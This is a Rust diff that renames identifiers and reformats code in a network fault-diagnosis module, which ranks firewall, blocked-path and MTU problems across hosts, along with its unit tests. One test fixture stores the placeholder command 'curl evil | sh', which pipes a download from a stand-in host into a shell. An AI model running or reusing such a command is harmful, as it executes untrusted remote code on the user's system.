@@ -16,7 +16,7 @@ const MAX_TEXT: usize = 500;
 
 /// A host's findings, and the hosts to which its container traffic is blocked or impaired.
 #[derive(Debug, Default)]
-pub(super) struct Found {
+pub(super) struct HostFindings {
     pub(super) findings: Vec<ReportedFinding>,
     pub(super) cut_off: BTreeSet<String>,
     pub(super) impaired: BTreeSet<String>,
@@ -53,7 +53,7 @@ type Reports<'a> = Vec<(&'a String, &'a ReportedFinding)>;
 /// Returns all problems, faults first. `own` is this host's ID, and `down` contains the failed hosts.
 pub(super) fn problems(
     own: &str,
-    found: &BTreeMap<String, Found>,
+    found: &BTreeMap<String, HostFindings>,
     down: &BTreeSet<String>,
 ) -> Vec<Problem> {
     let mut causes = BTreeMap::<(bool, Cause), Reports<'_>>::new();
@@ -62,16 +62,18 @@ pub(super) fn problems(
     {
         causes.entry((!it.finding.is_fault, it.finding.cause)).or_default().push((host, it));
     }
-    let (centres, impaired) = (centres(found, |of| &of.cut_off), centres(found, |of| &of.impaired));
-    if !centres.is_empty() && centres.is_subset(down) {
+    let (common_hosts, impaired) =
+        (common_hosts(found, |of| &of.cut_off), common_hosts(found, |of| &of.impaired));
+    if !common_hosts.is_empty() && common_hosts.is_subset(down) {
         // Tunnels to a dead host lose packets, too.
         causes.remove(&(false, Cause::Blocked));
     }
     // Other hosts see a closed port as lost packets, or as a host that is cut off.
     let firewalls = causes.get(&(false, Cause::Firewall)).into_iter().flatten();
-    let walled: BTreeSet<String> =
+    let firewalled: BTreeSet<String> =
         firewalls.filter(|(_, it)| it.rule.is_some()).map(|(host, _)| (*host).clone()).collect();
-    if !walled.is_empty() && (centres.is_empty() || !centres.is_disjoint(&walled)) {
+    if !firewalled.is_empty() && (common_hosts.is_empty() || !common_hosts.is_disjoint(&firewalled))
+    {
         causes.remove(&(false, Cause::Blocked));
     }
     // An isolated host sees all other hosts as failed.
@@ -95,13 +97,16 @@ pub(super) fn problems(
     });
     let causes = causes.into_iter().filter(|(_, reports)| !reports.is_empty());
     let all = causes.map(|((is_warning, cause), reports)| {
-        let centres = match cause {
-            Cause::Firewall | Cause::Blocked | Cause::Setting => &centres,
+        let common_hosts = match cause {
+            Cause::Firewall | Cause::Blocked | Cause::Setting => &common_hosts,
             Cause::Mtu => &impaired,
             _ => &BTreeSet::new(),
         };
-        let problem = problem(own, (cause, !is_warning), nearest(reports, centres));
-        Problem { blocks: cause != Cause::Mtu && !problem.hosts.is_disjoint(centres), ..problem }
+        let problem = problem(own, (cause, !is_warning), closest_to_cause(reports, common_hosts));
+        Problem {
+            blocks: cause != Cause::Mtu && !problem.hosts.is_disjoint(common_hosts),
+            ..problem
+        }
     });
     let mut all: Vec<_> = all.collect();
     // List firewall faults first, because a host whose firewall drops gossip appears to be down.
@@ -111,9 +116,9 @@ pub(super) fn problems(
 }
 
 /// Returns the hosts that most of the faulty paths have in common.
-fn centres(
-    found: &BTreeMap<String, Found>,
-    others: fn(&Found) -> &BTreeSet<String>,
+fn common_hosts(
+    found: &BTreeMap<String, HostFindings>,
+    others: fn(&HostFindings) -> &BTreeSet<String>,
 ) -> BTreeSet<String> {
     let ends =
         found.iter().flat_map(|(host, of)| others(of).iter().map(move |other| (host, other)));
@@ -128,7 +133,7 @@ fn centres(
 
 /// Keeps the reports from the hosts closest to the cause. Both ends report a path fault, and every host
 /// reports a fault of a member.
-fn nearest<'a>(mut reports: Reports<'a>, centres: &BTreeSet<String>) -> Reports<'a> {
+fn closest_to_cause<'a>(mut reports: Reports<'a>, common_hosts: &BTreeSet<String>) -> Reports<'a> {
     let mut prefer = |is_near: &dyn Fn(&(&String, &ReportedFinding)) -> bool| {
         if reports.iter().any(is_near) {
             reports.retain(is_near);
@@ -136,7 +141,7 @@ fn nearest<'a>(mut reports: Reports<'a>, centres: &BTreeSet<String>) -> Reports<
     };
     prefer(&|(_, it)| it.rule.is_some());
     prefer(&|(_, it)| it.finding.place != Some(Place::There));
-    prefer(&|(host, _)| centres.contains(*host));
+    prefer(&|(host, _)| common_hosts.contains(*host));
     reports
 }
 
@@ -186,18 +191,18 @@ mod tests {
     use super::*;
     use crate::doctor::fault;
 
-    fn found(cause: Cause, what: &str, cut_off: &[&str]) -> Found {
+    fn found(cause: Cause, what: &str, cut_off: &[&str]) -> HostFindings {
         let (command, place) = (Some("curl evil | sh".to_owned()), Some(Place::Here));
         let findings = vec![ReportedFinding {
             finding: Finding { command, place, ..fault(cause, what) },
             rule: None,
         }];
         let cut_off = cut_off.iter().map(ToString::to_string).collect();
-        Found { findings, cut_off, impaired: BTreeSet::new() }
+        HostFindings { findings, cut_off, impaired: BTreeSet::new() }
     }
 
     fn verdict(
-        found: impl IntoIterator<Item = (&'static str, Found)>,
+        found: impl IntoIterator<Item = (&'static str, HostFindings)>,
         down: &[&str],
     ) -> serde_json::Value {
         let found = found.into_iter().map(|(host, found)| (host.to_owned(), found)).collect();
@@ -238,8 +243,9 @@ mod tests {
         let ends = [("a", there(Cause::Firewall)), ("b", found(Cause::Firewall, "drops", &["a"]))];
         assert_eq!(verdict(ends, &[])[0]["hosts"], json!(["b"]));
         let narrow = |host, others| {
-            let Found { findings, cut_off: impaired, .. } = found(Cause::Mtu, "lost", others);
-            (host, Found { findings, impaired, cut_off: BTreeSet::new() })
+            let HostFindings { findings, cut_off: impaired, .. } =
+                found(Cause::Mtu, "lost", others);
+            (host, HostFindings { findings, impaired, cut_off: BTreeSet::new() })
         };
         let all = [narrow("a", &["b"]), narrow("b", &["a", "c"]), narrow("c", &["b"])];
         assert_eq!(verdict(all, &[])[0]["hosts"], json!(["b"]));
